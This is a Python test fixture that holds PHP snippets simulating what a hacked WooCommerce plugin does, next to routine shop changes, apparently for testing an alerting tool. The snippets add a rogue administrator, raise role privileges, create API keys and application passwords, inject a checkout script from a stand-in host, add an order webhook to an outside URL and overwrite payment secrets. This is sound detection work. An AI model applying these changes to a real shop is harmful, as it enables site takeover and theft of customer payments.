"""What a hacked plugin does to a WooCommerce shop, in harmless form, and what the shop's staff do every day."""

# PHP by words of its alert. The first eight need no WooCommerce.
CHANGES = {
    "new privileged user mallory": """wp_insert_user(['user_login' => 'mallory', 'user_pass' => wp_generate_password(),
        'user_email' => 'mallory@example.net', 'role' => 'administrator']);""",
    "new privileged user carol": "get_user_by('login', 'carol')->add_cap('manage_options');",
    "new privileged role subscriber": "get_role('subscriber')->add_cap('edit_users');",
    "application password of": "WP_Application_Passwords::create_new_application_password(1, ['name' => 'sync']);",
    "changed site URL": """$GLOBALS['wpdb']->update($GLOBALS['wpdb']->options,
        ['option_value' => 'https://example.net'], ['option_name' => 'siteurl']);""",
    "changed administrator's email": "update_option('admin_email', 'mallory@example.net');",
    "script from cdn.example.net/a.js": "add_to_checkout('<script src=https://cdn.example.net/a.js?v=1></script>');",
    "new checkout script inline": "add_to_checkout('<script>console.log(document.forms.length)</script>');",
    "REST API key": """$GLOBALS['wpdb']->insert($GLOBALS['wpdb']->prefix . 'woocommerce_api_keys', ['user_id' => 1,
        'description' => 'erp', 'permissions' => 'read_write', 'consumer_key' => wc_api_hash('ck_a'),
        'consumer_secret' => 'cs_SECRET', 'truncated_key' => 'ck_a']);""",
    "to hooks.example.net": """$hook = new WC_Webhook(); $hook->set_topic('order.created'); $hook->set_status('paused');
        $hook->set_user_id(1); $hook->set_delivery_url('https://hooks.example.net/SECRET'); $hook->save();""",
    "payment settings thems_payu (points_of_sale)": """update_option('woocommerce_thems_payu_settings',
        ['points_of_sale' => [['id' => '1', 'client_secret' => 'SECRET']]]);""",
    "payment settings bacs_accounts": "update_option('woocommerce_bacs_accounts', [['iban' => 'SECRET']]);",
}  # fmt: skip
WITHOUT_WOOCOMMERCE = 8
CAROL = "wp_insert_user(['user_login' => 'carol', 'user_pass' => 'a-long-one', 'role' => 'subscriber']);"
ADD_TO_CHECKOUT = """function add_to_checkout($html) {
    kses_remove_filters();
    $page = get_post(get_option('woocommerce_checkout_page_id') ?: get_page_by_path('cart'));
    wp_update_post(['ID' => $page->ID, 'post_content' => wp_slash($page->post_content . $html)]);
}"""
ORDINARY_WORK = """
$name = uniqid('customer');
wp_insert_user(['user_login' => $name, 'user_pass' => $name, 'user_email' => "$name@example.com"]);
WP_Application_Passwords::create_new_application_password(get_user_by('login', $name)->ID, ['name' => 'phone']);
foreach (WP_Application_Passwords::get_user_application_passwords(1) as $used) {
    WP_Application_Passwords::record_application_password_usage(1, $used['uuid']);
}
wp_update_user(['ID' => 1, 'display_name' => $name]);
update_option('blogdescription', $name);
wp_insert_post(['post_type' => 'page', 'post_status' => 'publish', 'post_title' => $name]);
get_role('administrator')->add_cap("manage_$name");
if (class_exists('WooCommerce')) {
    $product = new WC_Product_Simple();
    $product->set_props(['name' => $name, 'regular_price' => 9, 'status' => 'publish']);
    $order = wc_create_order(['customer_id' => wc_create_new_customer("woo$name@example.com")]);
    $order->add_product(wc_get_product($product->save()));
    $order->update_status('completed');
    $coupon = new WC_Coupon($name);
    $coupon->save();
    $zone = new WC_Shipping_Zone();
    $zone->add_location('PL', 'country');
    update_option("woocommerce_flat_rate_{$zone->add_shipping_method('flat_rate')}_settings", ['cost' => 5]);
    update_option('woocommerce_pickup_location_settings', ['enabled' => 'yes', 'cost' => $name]);
    WC()->mailer()->get_emails()['WC_Email_New_Order']->update_option('subject', $name);
    update_option('woocommerce_cod_settings', ['title' => $name] + get_option('woocommerce_cod_settings', []));
    update_option('woocommerce_allowed_countries', 'specific');
    update_option('woocommerce_specific_allowed_countries', ['PL', 'DE']);
    update_option('woocommerce_calc_taxes', 'yes');
    update_option('woocommerce_coming_soon', 'no');
    $GLOBALS['wpdb']->query("UPDATE {$GLOBALS['wpdb']->prefix}woocommerce_api_keys SET last_access = NOW()");
}
"""


def build_hack(count: int = len(CHANGES)) -> str:
    """Return PHP that makes the first `count` changes. It needs the user of CAROL."""
    return "\n".join([ADD_TO_CHECKOUT, *[*CHANGES.values()][:count]])
